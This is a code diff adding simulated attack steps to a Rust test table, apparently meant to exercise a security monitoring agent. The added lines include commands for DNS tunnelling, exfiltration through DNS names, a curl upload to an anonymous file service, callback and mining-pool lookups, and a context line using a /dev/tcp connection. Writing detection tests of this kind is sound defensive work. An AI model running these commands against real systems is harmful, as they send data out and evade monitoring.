@@ -329,6 +329,21 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Connection to a port of mining pools",
         "cp /bin/bash worker; way serve_at 203.0.113.9 14444 './worker -c \": < /dev/tcp/$HOST/$PORT\"'",
     ),
+    step("pool-name", "Mining pool looked up", "without_dns 'getent hosts pool.supportxmr.com'"),
+    step("callback", "Callback domain of a scanner looked up", "without_dns 'curl -s http://c59e3crp.oast.fun/'"),
+    step("upload-service", "Anonymous upload or tunnel service looked up", "without_dns 'curl -s -T /etc/hostname https://transfer.sh/'"),
+    step("name-with-data", "Data in a DNS name", "without_dns 'getent hosts $(echo a harmless secret | basenc --base16).evil.test'"),
+    step("own-resolver", "Unexpected DNS server asked", "cp /bin/busybox nslookup; without_dns './nslookup -timeout=1 -retry=1 evil.test 127.0.0.66' > /dev/null 2>&1"),
+    step("dns-tunnel", "DNS tunnel", "without_dns 'seq 300 | base32 -w 32 | while read part; do curl -s http://$part.evil.test/; done'"),
+    // The agent looks for new lists every two seconds.
+    step(
+        "listed-domain",
+        "Listed domain looked up",
+        "cp /bin/true implant; date >> implant; { echo listed.test; echo 198.51.100.0/24; sha256sum implant; } > feed
+         mv feed ../indicators; sleep 4; without_dns 'getent hosts www.listed.test'",
+    ),
+    step("listed-address", "Connection to a listed address", "without_dns 'curl -s http://198.51.100.66/'"),
+    step("listed-program", "Listed program started", "./implant; sleep 2"),
     step(
         "archive-stream",
         "Sensitive directory packed into a stream",
